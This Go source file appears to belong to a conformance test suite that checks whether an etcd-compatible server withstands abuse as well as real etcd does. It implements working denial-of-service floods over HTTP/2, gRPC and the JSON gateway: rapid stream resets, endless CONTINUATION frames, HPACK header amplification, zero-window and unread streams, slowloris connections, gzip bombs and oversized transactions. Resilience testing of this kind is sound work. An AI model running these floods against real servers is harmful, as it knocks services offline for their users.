package attacks

import (
	"bytes"
	"compress/gzip"
	"context"
	"fmt"
	"io"
	"net"
	"net/http"
	"slices"
	"strings"
	"sync/atomic"
	"time"

	"quorate.test/conformance/process"

	pb "go.etcd.io/etcd/api/v3/etcdserverpb"
	clientv3 "go.etcd.io/etcd/client/v3"
	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
	"google.golang.org/protobuf/proto"
)

// flood is what one ill client does to a server, without end, until the context is done.
type flood struct {
	name string
	// inShort says that it is a part of the short run, which has those that a server once fell for.
	inShort bool
	run     func(ctx context.Context, url string)
}

const (
	keepAlivePath   = "/etcdserverpb.Lease/LeaseKeepAlive"
	putPath         = "/etcdserverpb.KV/Put"
	rangePath       = "/etcdserverpb.KV/Range"
	rangeStreamPath = "/etcdserverpb.KV/RangeStream"
	snapshotPath    = "/etcdserverpb.Maintenance/Snapshot"
	watchPath       = "/etcdserverpb.Watch/Watch"
)

// everything is the message of a range over all keys.
var everything = []byte("\x0a\x01\x00\x12\x01\x00")

var floods = []flood{
	{"Pings", false, frames(func(w *wire) error { return w.WritePing(false, [8]byte{}) })},
	{"Settings", false, frames(func(w *wire) error {
		return w.WriteSettings(http2.Setting{ID: http2.SettingInitialWindowSize, Val: 65535})
	})},
	{"CallsThatAreReset", false, frames(func(w *wire) error {
		stream, err := w.call(rangePath, everything)
		if err != nil {
			return err
		}
		return w.WriteRSTStream(stream, http2.ErrCodeCancel)
	})},
	{"AHeaderBlockWithoutAnEnd", false, onWires(headersWithoutEnd)},
	{"OpenCalls", true, onWires(openCalls)},
	{"HeaderLists", true, onWires(headerLists)},
	{"AnswersWithoutAWindow", false, onWires(func(ctx context.Context, w *wire) error {
		return unread(ctx, w, 60, rangePath)
	}, window(0))},
	{"SmallWindows", true, onWires(smallWindows, window(0))},
	{"UnreadStreams", true, onWires(func(ctx context.Context, w *wire) error {
		return unread(ctx, w, 4, rangeStreamPath, snapshotPath)
	}, window(1000))},
	{"UnreadWatches", false, unreadWatches},
	{"BytesThatNobodyReads", true, onWires(scatteredBytes, window(0))},
	{"OverlappingWrites", true, overlappingWrites},
	{"SilentConnections", false, (&crowd{count: 6000, first: "PRI * HTTP/2.0\r\n\r\nSM"}).hold},
	{"SlowHeads", true, (&crowd{count: 2000, first: "GET /version HTTP/1.1\r\nA: ", more: "a"}).hold},
	{"SlowBodies", true, (&crowd{
		count: 2000, more: " ",
		first: "POST /v3/kv/put HTTP/1.1\r\nHost: x\r\nContent-Length: 1000000\r\n\r\n{",
	}).hold},
	{"BodiesWithoutAnEnd", false, bodiesWithoutEnd},
	{"EverythingAsJSON", false, everythingAsJSON},
}

func window(bytes uint32) http2.Setting {
	return http2.Setting{ID: http2.SettingInitialWindowSize, Val: bytes}
}

// onWires keeps a flood going: where the server has ended its connection, it begins on another one.
func onWires(flood func(context.Context, *wire) error, settings ...http2.Setting) func(context.Context, string) {
	return func(ctx context.Context, url string) {
		for ctx.Err() == nil {
			w, err := dial(url, settings...)
			if err == nil {
				stop := context.AfterFunc(ctx, w.close)
				// Its error is that the server has had enough, or that the flood is over.
				_ = flood(ctx, w)
				stop()
				w.close()
			}
			pause(ctx, 10*time.Millisecond)
		}
	}
}

// pause lets an attacker wait between two of its steps.
func pause(ctx context.Context, length time.Duration) {
	select {
	case <-ctx.Done():
	case <-time.After(length):
	}
}

// frames repeats a frame, or a few, as fast as the server takes them.
func frames(write func(*wire) error) func(context.Context, string) {
	return onWires(func(_ context.Context, w *wire) error {
		for {
			if err := write(w); err != nil {
				return err
			}
		}
	})
}

func headersWithoutEnd(_ context.Context, w *wire) error {
	begin := http2.HeadersFrameParam{StreamID: 1, BlockFragment: w.headers(putPath)}
	if err := w.WriteHeaders(begin); err != nil {
		return err
	}
	more := w.headers(putPath, hpack.HeaderField{Name: "x", Value: strings.Repeat("y", 16000), Sensitive: true})
	for {
		if err := w.WriteContinuation(1, false, more); err != nil {
			return err
		}
	}
}

// openCalls opens more calls than a server allows, each with the beginning of a message.
func openCalls(ctx context.Context, w *wire) error {
	for range 100_000 {
		stream, err := w.open(putPath)
		if err != nil {
			return err
		}
		if err := w.WriteData(stream, false, []byte("\x00\x00\x00\x01\x00abc")); err != nil {
			return err
		}
	}
	if err := w.Flush(); err != nil {
		return err
	}
	<-ctx.Done()
	return nil
}

// headerLists sends header blocks of some thousand bytes that name a large header as often: it is in the
// table of the connection after the first one, and a byte each from then on.
func headerLists(ctx context.Context, w *wire) error {
	large := hpack.HeaderField{Name: "x", Value: strings.Repeat("y", 3900)}
	all := make([]hpack.HeaderField, 4000)
	for i := range all {
		all[i] = large
	}
	if _, err := w.open(putPath, large); err != nil {
		return err
	}
	// It leaves the table as it is, and so can be sent again.
	block := slices.Clone(w.headers(putPath, all...))
	for ctx.Err() == nil {
		headers := http2.HeadersFrameParam{StreamID: w.nextStream, BlockFragment: block, EndHeaders: true}
		w.nextStream += 2
		if err := w.WriteHeaders(headers); err != nil {
			return err
		}
	}
	return nil
}

// unread makes calls with large answers, some of each path, and never reads.
func unread(ctx context.Context, w *wire, each int, paths ...string) error {
	for range each {
		for _, path := range paths {
			if _, err := w.call(path, everything); err != nil {
				return err
			}
		}
	}
	if err := w.Flush(); err != nil {
		return err
	}
	<-ctx.Done()
	return nil
}

// scatteredBytes fills a stream whose answers it does not take, and goes on with a byte here and there, among
// kilobytes that say nothing.
func scatteredBytes(_ context.Context, w *wire) error {
	stream, err := w.open(keepAlivePath)
	if err != nil {
		return err
	}
	renewal := prefixed(0, []byte("\x08\x01"))
	for range 50 {
		if err := w.WriteData(stream, false, bytes.Repeat(renewal, 1000)); err != nil {
			return err
		}
	}
	nothing := make([]byte, 8170)
	for i := 0; ; i++ {
		if err := w.WriteData(stream, false, renewal[i%len(renewal):][:1]); err != nil {
			return err
		}
		if err := w.WriteRawFrame(0xbb, 0, 0, nothing); err != nil {
			return err
		}
	}
}

// packedFields sends messages of two kilobytes that hold a million fields each once they are unpacked.
func packedFields(_ context.Context, w *wire) error {
	var packed bytes.Buffer
	packer := gzip.NewWriter(&packed)
	// The last field is the lease's id, in a form that makes it unknown, too.
	fields := append(bytes.Repeat([]byte("\x18\x00"), 1<<20-10), "\x0a\x00"...)
	if _, err := packer.Write(fields); err != nil {
		return err
	}
	if err := packer.Close(); err != nil {
		return err
	}
	message := prefixed(1, packed.Bytes())
	for {
		stream, err := w.open(keepAlivePath, hpack.HeaderField{Name: "grpc-encoding", Value: "gzip"})
		if err != nil {
			return err
		}
		for range 4 {
			if err := w.WriteData(stream, false, message); err != nil {
				return err
			}
		}
		if err := w.WriteData(stream, true, nil); err != nil {
			return err
		}
	}
}

// smallWindows takes large answers a byte at a time.
func smallWindows(_ context.Context, w *wire) error {
	var streams []uint32
	for range 100 {
		stream, err := w.call(rangePath, everything)
		if err != nil {
			return err
		}
		streams = append(streams, stream)
	}
	for {
		for _, stream := range streams {
			if err := w.WriteWindowUpdate(stream, 1); err != nil {
				return err
			}
		}
	}
}

// unreadWatches watches all keys on streams that nobody reads, and writes.
func unreadWatches(ctx context.Context, url string) {
	create := &pb.WatchCreateRequest{Key: []byte{0}, RangeEnd: []byte{0}, PrevKv: true}
	request := &pb.WatchRequest{RequestUnion: &pb.WatchRequest_CreateRequest{CreateRequest: create}}
	message, err := proto.Marshal(request)
	if err != nil {
		panic(err)
	}
	for range 30 {
		w, err := dial(url, window(1000))
		if err != nil {
			continue
		}
		defer w.close()
		for range 20 {
			if stream, err := w.open(watchPath); err == nil {
				_ = w.WriteData(stream, false, prefixed(0, message))
			}
		}
		_ = w.Flush()
	}
	client, err := clientv3.New(clientv3.Config{Endpoints: []string{url}, Context: ctx})
	if err != nil {
		panic(err)
	}
	defer client.Close()
	for ctx.Err() == nil {
		_, _ = client.Put(ctx, "watched", strings.Repeat("w", 20_000))
	}
}

// overlappingWrites sends transactions that are as large as is taken: each of a tree's leaves deletes or
// puts a key of its own, and the last put is there twice, for which the whole is refused.
func overlappingWrites(ctx context.Context, url string) {
	// Three levels of as many are within the 128 operations that a transaction may have.
	const width = 38
	var tree func(prefix string, depth int, leaf func(key string) *pb.RequestOp) []*pb.RequestOp
	tree = func(prefix string, depth int, leaf func(string) *pb.RequestOp) []*pb.RequestOp {
		var all []*pb.RequestOp
		for i := range width {
			key := prefix + string(rune('0'+i))
			if depth == 1 {
				all = append(all, leaf(key))
			} else {
				all = append(all, within(tree(key, depth-1, leaf)))
			}
		}
		return all
	}
	put := func(key string) *pb.RequestOp {
		request := &pb.PutRequest{Key: []byte(key)}
		return &pb.RequestOp{Request: &pb.RequestOp_RequestPut{RequestPut: request}}
	}
	remove := func(key string) *pb.RequestOp {
		request := &pb.DeleteRangeRequest{Key: []byte("d" + key)}
		return &pb.RequestOp{Request: &pb.RequestOp_RequestDeleteRange{RequestDeleteRange: request}}
	}
	txn := &pb.TxnRequest{Success: []*pb.RequestOp{
		within(tree("", 3, remove)), within(tree("", 3, put)), put("000"),
	}}
	client, err := clientv3.New(clientv3.Config{Endpoints: []string{url}, Context: ctx})
	if err != nil {
		panic(err)
	}
	defer client.Close()
	for ctx.Err() == nil {
		_, _ = pb.NewKVClient(client.ActiveConnection()).Txn(ctx, txn)
	}
}

func within(success []*pb.RequestOp) *pb.RequestOp {
	txn := &pb.TxnRequest{Success: success}
	return &pb.RequestOp{Request: &pb.RequestOp_RequestTxn{RequestTxn: txn}}
}

// crowd is many connections that begin with some bytes and get one more now and then, if any.
type crowd struct {
	count       int
	first, more string
	// begun counts the connections that were made.
	begun atomic.Int64
}

// hold keeps the connections; those that the server has ended are replaced.
func (c *crowd) hold(ctx context.Context, url string) {
	// How many times all of them are looked at until each has got a byte.
	const turns = 20
	address := process.Address(url)
	held := make([]net.Conn, c.count)
	defer func() {
		for _, connection := range held {
			if connection != nil {
				connection.Close()
			}
		}
	}()
	for turn := 0; ctx.Err() == nil; turn++ {
		for i := range held {
			if ctx.Err() != nil {
				return
			}
			if held[i] != nil && c.more != "" && i%turns == turn%turns {
				if _, err := io.WriteString(held[i], c.more); err != nil {
					held[i].Close()
					held[i] = nil
				}
			}
			if held[i] == nil {
				held[i] = begin(address, c.first)
				if held[i] == nil {
					// Nobody takes any, for now.
					break
				}
				c.begun.Add(1)
			}
		}
		pause(ctx, 20*time.Millisecond)
	}
}

// begin connects and sends the first bytes; nil where the server does not take it.
func begin(address, first string) net.Conn {
	connection, err := net.DialTimeout("tcp", address, 200*time.Millisecond)
	if err != nil {
		return nil
	}
	if _, err := io.WriteString(connection, first); err != nil {
		connection.Close()
		return nil
	}
	return connection
}

// bodiesWithoutEnd sends a JSON text that does not end, in chunks.
func bodiesWithoutEnd(ctx context.Context, url string) {
	for ctx.Err() == nil {
		body := io.MultiReader(strings.NewReader(`{"key":"`), endless{})
		request, err := http.NewRequestWithContext(ctx, http.MethodPost, url+"/v3/kv/put", body)
		if err != nil {
			panic(err)
		}
		if response, err := http.DefaultClient.Do(request); err == nil {
			response.Body.Close()
		}
	}
}

// endless has as many letters as are read.
type endless struct{}

func (endless) Read(into []byte) (int, error) {
	for i := range into {
		into[i] = 'a'
	}
	return len(into), nil
}

// everythingAsJSON reads all keys through the JSON gateway.
func everythingAsJSON(ctx context.Context, url string) {
	const all = `{"key":"AA==","range_end":"AA=="}`
	for ctx.Err() == nil {
		request, err := http.NewRequestWithContext(ctx, http.MethodPost, url+"/v3/kv/range", strings.NewReader(all))
		if err != nil {
			panic(err)
		}
		if response, err := http.DefaultClient.Do(request); err == nil {
			_, _ = io.Copy(io.Discard, response.Body)
			response.Body.Close()
		}
	}
}

// A flood may cost a normal client so many times what it costs one of the real etcd, and the server so
// many times the memory. What a server takes for any use is not counted.
const (
	slowerMax        = 4
	largerMax        = 2
	usualMemoryBytes = 64 << 20
)

// toll is what a flood costs others.
type toll struct {
	// round is the mean time of a normal client's round.
	round time.Duration
	// memory is how many bytes the server grew by at most.
	memory int64
	// lostLead says that the leader did not stay one.
	lostLead bool
}

func (t toll) String() string {
	lead := ""
	if t.lostLead {
		lead = ", and the lead"
	}
	return fmt.Sprintf("%v a round, %d MiB%s", t.round.Round(100*time.Microsecond), t.memory>>20, lead)
}

// isMuchMoreThan compares with the toll that the same attack takes of the real etcd.
func (t toll) isMuchMoreThan(real toll) bool {
	return t.round > slowerMax*real.round || t.memory > largerMax*real.memory+usualMemoryBytes ||
		t.lostLead && !real.lostLead
}
